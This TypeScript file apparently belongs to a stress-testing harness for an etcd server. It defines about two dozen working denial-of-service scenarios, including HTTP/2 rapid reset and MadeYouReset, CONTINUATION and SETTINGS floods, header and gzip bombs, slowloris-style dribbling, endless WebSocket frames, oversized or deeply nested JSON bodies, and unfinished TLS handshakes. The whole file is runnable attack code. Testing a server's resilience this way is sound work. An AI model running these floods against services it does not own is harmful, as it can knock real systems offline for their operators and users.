/**
 * Known attacks on HTTP/2, HTTP/1, TLS, WebSockets and JSON, on ports that need no login. `unit` is
 * what the attack counts.
 */
import { Duplex } from "node:stream";
import tls from "node:tls";
import { gzipSync } from "node:zlib";
import {
  DATA,
  END_HEADERS,
  END_STREAM,
  frame,
  HEADERS,
  literal,
  PING,
  PREFACE,
  prefaceOf,
  RST_STREAM,
  requestHead,
  SETTINGS,
  setting,
  uint32,
  WINDOW_UPDATE,
} from "../bench/frames.ts";
import { framed, watchMessage } from "../bench/requests.ts";
import { type Attack, type Chunks, write } from "./attack.ts";

const [PRIORITY, CONTINUATION] = [2, 9];
const FRAME_BYTES_MAX = 16_384;
const BATCH_SIZE = 200;
const STREAMS_A_CONNECTION = 200_000;
const RANGE = "/etcdserverpb.KV/Range";
/** The key with the large value. */
export const LARGE_KEY = "large";
const CANCEL = uint32(8);
const NO_INCREMENT = uint32(0);

export interface Scenario {
  readonly title: string;
  readonly unit: string;
  readonly tls?: boolean;
  /** Absent for the baseline. */
  readonly run?: (attack: Attack) => Promise<void>;
}

export const ATTACKS: Scenario[] = [
  http2("rapid reset", "calls", ({ head }) =>
    streams((id) => [on(head, id), frame(RST_STREAM, 0, id, CANCEL)]),
  ),
  http2("MadeYouReset", "calls", ({ head }) =>
    streams((id) => [on(head, id), frame(WINDOW_UPDATE, 0, id, NO_INCREMENT)]),
  ),
  http2("MadeYouReset behind a put", "calls", ({ authority }) => {
    const head = requestHead("/etcdserverpb.KV/Put", authority, "http");
    const put = framed(Buffer.concat([Buffer.from([10, 1, 107, 18, 160, 31]), Buffer.alloc(4000)]));
    return streams((id) => [
      on(head, id),
      frame(DATA, END_STREAM, id, put),
      frame(WINDOW_UPDATE, 0, id, NO_INCREMENT),
    ]);
  }),
  http2("CONTINUATION without end", "frames", function* () {
    yield [frame(HEADERS, 0, 1, literal("a", "b")), 1];
    for (;;)
      yield [Buffer.concat(Array(BATCH_SIZE).fill(frame(CONTINUATION, 0, 1, literal("a", "b")))), BATCH_SIZE];
  }),
  http2("SETTINGS", "frames", () =>
    same(frame(SETTINGS, 0, 0, setting(4, 1)), frame(SETTINGS, 0, 0, setting(4, 2))),
  ),
  http2("SETTINGS while many calls are open", "frames", function* ({ head }) {
    for (let id = 1; id < 100_000; id += 2) yield [on(head, id), 0];
    yield* same(frame(SETTINGS, 0, 0, setting(4, 1)), frame(SETTINGS, 0, 0, setting(4, 2)));
  }),
  http2("PING", "frames", () => same(frame(PING, 0, 0, Buffer.alloc(8)))),
  http2("PRIORITY", "frames", () => same(frame(PRIORITY, 0, 1, uint32(3), Buffer.alloc(1)))),
  http2("WINDOW_UPDATE", "frames", () => same(frame(WINDOW_UPDATE, 0, 0, uint32(1)))),
  http2("empty DATA", "frames", function* ({ head }) {
    yield [on(head, 1), 0];
    yield* same(frame(DATA, 0, 1));
  }),
  {
    title: "large responses, and a window that never opens",
    unit: "calls",
    run: (attack) => {
      const head = requestHead(RANGE, attack.authority, "http");
      const get = getOf(LARGE_KEY);
      const chunks = () => streams((id) => [on(head, id), frame(DATA, END_STREAM, id, get)], 1);
      return attack.flood(chunks, { first: prefaceOf(0, 0) });
    },
  },
  {
    title: "large responses that nobody reads",
    unit: "calls",
    run: (attack) => {
      const head = requestHead(RANGE, attack.authority, "http");
      const get = getOf(LARGE_KEY);
      const chunks = () => streams((id) => [on(head, id), frame(DATA, END_STREAM, id, get)], 1);
      return attack.flood(chunks, { connections: 20, reads: false });
    },
  },
  http2("header bombs", "requests", function* ({ head }) {
    const large = literal("bomb", "x".repeat(100), true);
    const newest = Buffer.alloc(FRAME_BYTES_MAX - head.length - large.length, 0x80 | 62);
    const block = Buffer.concat([head.subarray(9), large, newest]);
    for (let id = 1; ; id += 2) yield [frame(HEADERS, END_HEADERS | END_STREAM, id, block), 1];
  }),
  http2("gzip bombs", "requests", ({ authority }) => {
    const compressed = gzipSync(
      Buffer.concat([Buffer.from([10, 0xc0, 0xb8, 0x55]), Buffer.alloc(1_400_000)]),
    );
    const message = Buffer.concat([Buffer.from([1]), uint32(compressed.length), compressed]);
    const block = Buffer.concat([
      requestHead(RANGE, authority, "http").subarray(9),
      literal("grpc-encoding", "gzip"),
    ]);
    return streams(
      (id) => [frame(HEADERS, END_HEADERS, id, block), frame(DATA, END_STREAM, id, message)],
      10,
    );
  }),
  http2("watches without end", "watches", function* ({ authority }) {
    yield [on(requestHead("/etcdserverpb.Watch/Watch", authority, "http"), 1), 0];
    const watches = Buffer.concat(Array(BATCH_SIZE).fill(framed(watchMessage("nobody"))));
    // Stays within the first window of a connection and the amount that the server adds.
    for (;;) yield [frame(DATA, 0, 1, watches), BATCH_SIZE];
  }),
  {
    title: "requests in the smallest chunks",
    unit: "connections",
    run: (attack) => {
      const first = Buffer.concat([
        PREFACE,
        on(requestHead(RANGE, attack.authority, "http"), 1),
        frame(DATA, 0, 1, Buffer.from([0]), uint32(1_500_000)),
      ]);
      return attack.dribble(() => frame(DATA, 0, 1, Buffer.alloc(1)), {
        connections: 1000,
        everyMs: 50,
        first,
      });
    },
  },
  {
    title: "heads of HTTP/1 that never end",
    unit: "connections",
    run: (attack) =>
      attack.dribble(() => "a: b\r\n", {
        connections: 1000,
        everyMs: 50,
        first: "GET /version HTTP/1.1\r\nHost: h\r\n",
      }),
  },
  {
    title: "connections that say nothing",
    unit: "connections",
    run: (attack) => attack.dribble(() => "", { connections: 5000, everyMs: 1000 }),
  },
  {
    title: "connections that come and go",
    unit: "connections",
    run: (attack) => attack.repeat(50, () => void attack.count++),
  },
  {
    title: "HTTP/1 requests one behind the other, responses not read",
    unit: "requests",
    run: (attack) => {
      const body = JSON.stringify({ key: Buffer.from(LARGE_KEY).toString("base64") });
      const request = `POST /v3/kv/range HTTP/1.1\r\nHost: h\r\nContent-Length: ${body.length}\r\n\r\n${body}`;
      const chunks = () => same(Buffer.from(request));
      return attack.flood(chunks, { connections: 20, reads: false, first: "" });
    },
  },
  {
    title: "WebSocket messages without end",
    unit: "MB",
    run: (attack) => {
      const first =
        "GET /v3/watch HTTP/1.1\r\nHost: h\r\nConnection: Upgrade\r\nUpgrade: websocket\r\n" +
        "Sec-WebSocket-Version: 13\r\nSec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\n\r\n";
      return attack.flood(
        function* () {
          yield [socketFrame(1, '{"create_request":{"key":"'), 0];
          const more = socketFrame(0, "A".repeat(1_000_000));
          for (;;) yield [more, 1];
        },
        { first },
      );
    },
  },
  json("JSON a hundred thousand levels deep", () => '{"success":[{"request_txn":'.repeat(100_000)),
  json("JSON with a number of eight million digits", () => `{"key":"YQ==","limit":${"9".repeat(8_000_000)}}`),
  json("JSON with a million unknown fields", () => `{"key":"YQ==",${'"a":[],'.repeat(1_000_000)}"b":1}`),
  json("JSON with a string of 60 MB", () => `{"key":"${"A".repeat(60_000_000)}"}`),
  {
    title: "TLS handshakes that are never finished",
    unit: "handshakes",
    tls: true,
    run: async (attack) => {
      const hello = await clientHello();
      await attack.repeat(200, async (socket) => {
        await write(socket, hello);
        await new Promise((resolve) => socket.once("data", resolve).once("close", resolve));
        attack.count++;
      });
    },
  },
  {
    title: "TLS handshakes one after the other",
    unit: "handshakes",
    tls: true,
    run: (attack) =>
      attack.repeat(20, async (socket) => {
        if ((await attack.secure(socket)) !== undefined) attack.count++;
      }),
  },
];

/** `chunks` gets what its frames need, and yields [bytes, count]. */
function http2(
  title: string,
  unit: string,
  chunks: (context: { authority: string; head: Buffer }) => Chunks,
): Scenario {
  return {
    title,
    unit,
    run: (attack) => {
      const { authority } = attack;
      const head = requestHead(RANGE, authority, "http");
      return attack.flood(() => chunks({ authority, head }));
    },
  };
}

/** Repeats the same request to the gateway. */
function json(title: string, makeBody: () => string): Scenario {
  return {
    title,
    unit: "requests",
    run: (attack) => {
      const body = makeBody();
      const request = Buffer.from(
        `POST /v3/kv/txn HTTP/1.1\r\nHost: h\r\nContent-Length: ${body.length}\r\n\r\n${body}`,
      );
      return attack.repeat(4, async (socket) => {
        const completed = new Promise((resolve) => socket.once("data", resolve).once("close", resolve));
        await write(socket, request);
        await completed;
        attack.count++;
      });
    },
  };
}

/** The frames of one call after another. */
function* streams(framesOf: (id: number) => Buffer[], batchSize = BATCH_SIZE): Chunks {
  for (let id = 1; id < 2 * STREAMS_A_CONNECTION; ) {
    const frames = [];
    for (let i = 0; i < batchSize; i++, id += 2) frames.push(...framesOf(id));
    yield [Buffer.concat(frames), batchSize];
  }
}

/** Repeats the same frames. */
function* same(...frames: Buffer[]): Chunks {
  const chunk = Buffer.concat(Array(BATCH_SIZE).fill(Buffer.concat(frames)));
  for (;;) yield [chunk, BATCH_SIZE * frames.length];
}

/** Copies a HEADERS frame and sets its stream. */
function on(head: Buffer, id: number) {
  const copy = Buffer.from(head);
  copy.writeUInt32BE(id, 5);
  return copy;
}

function getOf(key: string) {
  return framed(Buffer.concat([Buffer.from([10, key.length]), Buffer.from(key)]));
}

/** A frame with a mask of zeros that does not end its message. */
function socketFrame(opcode: number, text: string) {
  const head = Buffer.alloc(14);
  head[0] = opcode;
  head[1] = 0x80 | 127;
  head.writeBigUInt64BE(BigInt(text.length), 2);
  return Buffer.concat([head, Buffer.from(text)]);
}

/** The first message of a TLS client. */
function clientHello(): Promise<Buffer> {
  return new Promise((resolve) => {
    const wire = new Duplex({ read() {}, write: (bytes) => resolve(bytes) });
    tls.connect({ socket: wire, ALPNProtocols: ["h2"] }).on("error", () => {});
  });
}
